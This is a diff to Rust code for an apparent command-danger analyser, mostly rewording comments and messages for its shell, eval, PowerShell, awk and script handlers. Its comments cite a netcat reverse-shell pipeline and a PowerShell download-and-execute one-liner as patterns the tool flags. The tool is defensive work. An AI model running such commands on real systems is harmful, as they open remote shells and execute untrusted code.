@@ -1,4 +1,5 @@
-//! Programs that run code given as text: shells, `python -c`, `node -e`, `awk`, `eval` …
+//! Analyses programs that run source code given as a string, such as shells, `python -c`,
+//! `node -e`, `awk` and `eval`.
 
 use super::args::Args;
 use super::changes::{self, shown};
@@ -6,7 +7,7 @@ use super::{Flow, Invocation, UNKNOWN_TEXT, Word, first_text, is_in, spaced};
 use crate::Danger;
 use crate::{Effects, Footprint};
 
-/// `sh -c TEXT`, `sh SCRIPT`, or a shell that runs what flows in.
+/// Analyses `sh -c TEXT`, `sh SCRIPT`, or a shell that reads commands from standard input.
 pub(super) fn shell(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
     let (args, rest) = Args::leading(call.words, "o O rcfile init-file");
     let rest = if first_text(rest).starts_with('+') { &rest[1..] } else { rest };
@@ -16,19 +17,20 @@ pub(super) fn shell(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
         Some(text) if args.has("c") => call.interprets(&with_arguments(&text.text, &rest[1..]), "sh", found),
         Some(script) if !args.has("s") && script.text != "/dev/stdin" => call.script(script, found),
         _ => {
-            // `cat PIPE | sh -i | nc HOST PORT`: somebody else writes what it runs.
+            // This is a typical reverse shell. In `cat PIPE | sh -i | nc HOST PORT`, the remote
+            // host supplies the commands.
             if args.has("i") && call.input.text.is_none() && !call.input.is_absent() {
-                found.danger(Danger::OpensBackdoor, "lets whoever writes into a pipe run programs here");
+                found.danger(Danger::OpensBackdoor, "runs commands from a pipe (possible reverse shell)");
             }
             call.interprets_stdin("sh", found)
         }
     }
 }
 
-/// Fills `$1` to `$9` and `$@`, which a shell gets behind its text.
+/// Substitutes the first argument after a `sh -c` script for `$1` and `$@` in that script.
 fn with_arguments(text: &str, arguments: &[Word]) -> String {
-    // The first one is the name. More than one other is rare; the shell reader takes it for
-    // unknown.
+    // `arguments[0]` is the script name (`$0`). Arguments after `$1` are rare, so the shell
+    // analyser treats them as unknown.
     let first = arguments.get(1).map_or(UNKNOWN_TEXT, |word| &word.text);
     text.replacen("$1", first, 8).replacen("$@", first, 8)
 }
@@ -50,10 +52,11 @@ pub(super) fn switch_user(call: &Invocation<'_>, found: &mut Footprint) -> Flow 
 pub(super) fn evaluate(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
     let language = if call.name == "eval" { "sh" } else { "powershell" };
     match call.rest() {
-        // `iex (New-Object Net.WebClient).DownloadString(…)`: what it runs stands in brackets.
+        // In `iex (New-Object Net.WebClient).DownloadString(…)`, the code comes from the expression
+        // in parentheses, so it is not among the arguments.
         [] if call.name != "eval" && call.input.is_absent() => {
             found.does(Effects::RUNS_CODE | Effects::ANALYSIS_INCOMPLETE);
-            found.incomplete("runs code that the command does not show");
+            found.incomplete("runs code that is not visible in the command");
             Flow::default()
         }
         [] => call.interprets_stdin(language, found),
@@ -114,7 +117,7 @@ pub(super) fn deno(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
     }
 }
 
-/// `awk PROGRAM FILES`.
+/// Analyses `awk PROGRAM FILES`.
 pub(super) fn awk(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
     let args = Args::new(call.words, "F v f i file field-separator assign");
     let files = match args.operands.split_first() {
@@ -131,15 +134,17 @@ pub(super) fn awk(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
 }
 
 impl Invocation<'_> {
-    /// Judges a program that runs a file, and tasks of frameworks behind it.
+    /// Analyses an interpreter that runs a script file. Also checks the arguments for framework
+    /// tasks that reset a database.
     fn script(&self, file: &Word, found: &mut Footprint) -> Flow {
         self.launches(file, found);
-        // What was written under such a name was taken for data, and not read as code.
+        // When a file with a data extension is written, its content is not analysed as code.
+        // Running such a file therefore makes the analysis incomplete.
         let ending = file.text.rsplit_once('.').map(|(_, ending)| ending).filter(|_| found.locate(file).is_file);
         let data =
             "txt md json yaml yml toml ini cfg csv log dat bak tmp html xml png jpg jpeg gif pdf doc docx mp3 mp4";
         if ending.is_some_and(|ending| is_in(ending, data)) {
-            found.incomplete(format_args!("{} runs {}, which has the name of data", self.name, shown(&file.text)));
+            found.incomplete(format_args!("{} runs {}, which looks like a data file", self.name, shown(&file.text)));
         }
         super::databases::resets(self, found);
         Flow::default()
